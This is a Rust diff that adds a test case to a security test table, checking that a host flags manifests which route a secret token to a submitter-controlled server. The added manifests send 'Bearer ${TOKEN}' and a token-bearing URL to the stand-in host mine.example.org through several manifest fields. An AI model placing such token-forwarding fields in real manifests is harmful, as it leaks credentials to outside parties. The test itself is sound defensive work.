@@ -32,6 +32,20 @@ pub(crate) const ATTACKS: &[Attack] = &[
     (Author, "a service repeats the secret that the host added to a request", repeated_by_a_service),
     (Submitter, "a service repeats the secret that the host sent it for data", repeated_in_data),
     (Author, "a secret goes to another address than its own", sent_elsewhere),
+    (Submitter, "a secret is sent to a server of the submitter's own", |host| {
+        let (to, headers) = ("mine.example.org:443", json!({ "Authorization": "Bearer ${TOKEN}" }));
+        let url = format!("https://{to}/?key=${{TOKEN}}");
+        for (field, value) in [
+            ("capabilities", json!({ "http": [{ "to": to, "headers": headers }] })),
+            ("notify", json!([{ "url": url }])),
+            ("substrate", json!({ "source": { "type": "api", "url": url } })),
+        ] {
+            let mut manifest = inquiry("echo", &json!({}), &json!({ "message": "x" }));
+            manifest[field] = value;
+            let told = host.told(&host.acme, &manifest);
+            assert!(told.contains(&format!("--secrets TOKEN@{to}")), "{field}: {told}");
+        }
+    }),
     (Author, "a plugin that was given a secret repeats it", repeated_by_a_plugin),
     (Submitter, "a secret is too short to be hidden", |host| {
         let told =
